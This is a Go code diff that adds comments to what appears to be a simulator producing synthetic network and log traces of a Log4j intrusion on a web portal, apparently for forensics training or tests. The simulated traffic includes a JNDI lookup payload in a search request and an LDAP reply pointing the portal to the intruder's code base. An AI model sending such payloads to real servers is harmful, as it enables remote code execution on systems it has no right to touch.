@@ -36,7 +36,8 @@ func (s *Site) Intrusion(now time.Time) *Traces {
 	} {
 		t.packets.Now = now.Add(-act.ago)
 		act.add(t)
-		// The portal's web server writes to the system log, whose lines name their host.
+		// Move the access log lines that the step added into the portal's system log, because syslog lines name their
+		// host.
 		for line := range strings.Lines(string(t.Access)) {
 			s.logAtPortal(t, "nginx", strings.TrimSpace(line))
 		}
@@ -45,8 +46,10 @@ func (s *Site) Intrusion(now time.Time) *Traces {
 	return t
 }
 
-// lookUpPortal adds an office machine's DNS query, from which the site learns which address the logs' host name has.
+// lookUpPortal adds a workstation's DNS lookup of the portal. It lets the site link portalName, the host name in the
+// logs, to the portal's address.
 func (s *Site) lookUpPortal(t *Traces) {
+	// These are the DNS wire forms of an A query and of its answer. record lacks the address, which is appended below.
 	const (
 		queryHeader  = "\x5a\x01\x01\x00\x00\x01\x00\x00\x00\x00\x00\x00"
 		answerHeader = "\x5a\x01\x81\x80\x00\x01\x00\x01\x00\x00\x00\x00"
@@ -61,9 +64,12 @@ func (s *Site) lookUpPortal(t *Traces) {
 
 // exploitLog4j sends a search term that Log4j evaluates, whereupon the portal asks the intruder's LDAP server for code.
 func (s *Site) exploitLog4j(t *Traces) {
+	// An episode describes one connection from outside. addConnection adds its packets and an access log line.
 	lookup := episode{port: 80, request: "GET /search?q=${jndi:ldap://" + Intruder + ":1389/a}"}
 	s.addConnection(t, netip.MustParseAddr(Intruder), s.Portal(), lookup, "200 OK")
 
+	// Build the LDAP exchange from BER tags: an anonymous bind, its success response, and a search result whose
+	// javaCodeBase points to the intruder.
 	const sequence, set, octets, searchResultEntry = 0x30, 0x31, 0x04, 0x64
 	const anonymousBind = "\x30\x0c\x02\x01\x01\x60\x07\x02\x01\x03\x04\x00\x80\x00"
 	const bound = "\x30\x0c\x02\x01\x01\x61\x07\x0a\x01\x00\x04\x00\x04\x00"
@@ -127,6 +133,7 @@ func (s *Site) callIntruder(t *Traces, port uint16) *packettest.Conversation {
 	return t.packets.TCP(from, netip.AddrPortFrom(netip.MustParseAddr(Intruder), port)).Handshake()
 }
 
+// logAtPortal adds an RFC 5424 line with a random process ID to the portal's system log.
 func (s *Site) logAtPortal(t *Traces, program, message string) {
 	t.Portal = fmt.Appendf(t.Portal, "<86>1 %s %s %s %d - - %s\n", t.packets.Now.Format(time.RFC3339), portalName,
 		program, 2000+s.rng.IntN(7000), message)
